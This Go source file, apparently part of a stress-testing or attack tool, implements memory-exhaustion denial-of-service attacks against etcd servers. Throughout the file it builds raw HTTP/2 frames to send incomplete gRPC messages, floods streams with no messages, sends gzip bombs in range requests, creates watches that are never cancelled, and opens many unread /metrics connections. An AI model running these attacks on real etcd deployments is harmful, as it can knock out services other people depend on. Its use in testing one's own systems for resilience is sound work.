package main

import (
	"bytes"
	"compress/gzip"
	"context"
	"fmt"
	"io"
	"strings"
	"sync/atomic"
	"time"

	pb "go.etcd.io/etcd/api/v3/etcdserverpb"
	clientv3 "go.etcd.io/etcd/client/v3"
	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
)

// hoards are attacks that make the server hold as much memory as possible, at little cost to the client.
var hoards = []attack{
	{name: "incomplete-messages", run: incompleteMessages},
	{name: "calls-without-messages", run: flood(func(framer *http2.Framer, number uint32) error {
		return begin(framer, "x", rangeMethod, 2*number+1, []byte{0}, false)
	})},
	{name: "empty-operations", run: inOneGo("/etcdserverpb.KV/Txn", func() []byte {
		return framed(bytes.Repeat([]byte{0x12, 0}, 450_000))
	})},
	{name: "gzip-bombs", run: gzipBombs},
	{name: "watches-on-one-stream", run: manyWatches(10)},
	{name: "watches-of-long-keys", run: manyWatches(1_000_000)},
	{name: "lists-sorted-by-value", run: untaken(rangeMethod, &pb.RangeRequest{
		Key: []byte("long/0"), RangeEnd: []byte("long/2"), SortOrder: pb.RangeRequest_ASCEND, SortTarget: pb.RangeRequest_VALUE,
	}, 20)},
	{name: "metrics-untaken", run: func(endpoint string) {
		open := openMany(endpoint, 1000)
		for _, c := range open {
			io.WriteString(c, strings.Repeat("GET /metrics HTTP/1.1\r\nHost: x\r\n\r\n", 50))
		}
		time.Sleep(length)
		closeAll(open)
	}},
}

// incompleteMessages keeps opening streams and sends only the first third of a large put on each.
func incompleteMessages(endpoint string) {
	part := framed(make([]byte, 1_500_000))[:500_000]
	flood(func(framer *http2.Framer, number uint32) error {
		return begin(framer, endpoint, "/etcdserverpb.KV/Put", 2*number+1, part, false)
	})(endpoint)
}

// gzipBombs sends range requests that expand a thousandfold when decompressed.
func gzipBombs(endpoint string) {
	var packed bytes.Buffer
	writer := gzip.NewWriter(&packed)
	writer.Write(encode(&pb.RangeRequest{Key: make([]byte, 2_000_000)})[5:])
	writer.Close()
	message := framed(packed.Bytes())
	message[0] = 1
	fields := headers(endpoint, rangeMethod, hpack.HeaderField{Name: "grpc-encoding", Value: "gzip"})
	flood(func(framer *http2.Framer, number uint32) error {
		framer.WriteHeaders(http2.HeadersFrameParam{StreamID: 2*number + 1, BlockFragment: fields, EndHeaders: true})
		return framer.WriteData(2*number+1, true, message)
	})(endpoint)
}

// manyWatches returns an attack that keeps creating watches on distinct keys of length keyBytes, and never cancels
// them.
func manyWatches(keyBytes int) func(string) {
	var count atomic.Int64
	return inTime(4, func(ctx context.Context, c *clientv3.Client) {
		stream, err := pb.NewWatchClient(c.ActiveConnection()).Watch(ctx)
		if err != nil {
			return
		}
		go func() {
			for stream.RecvMsg(&pb.WatchResponse{}) == nil {
			}
		}()
		for err == nil {
			create := &pb.WatchCreateRequest{Key: fmt.Append(make([]byte, keyBytes), count.Add(1))}
			err = stream.Send(&pb.WatchRequest{RequestUnion: &pb.WatchRequest_CreateRequest{CreateRequest: create}})
		}
	})
}
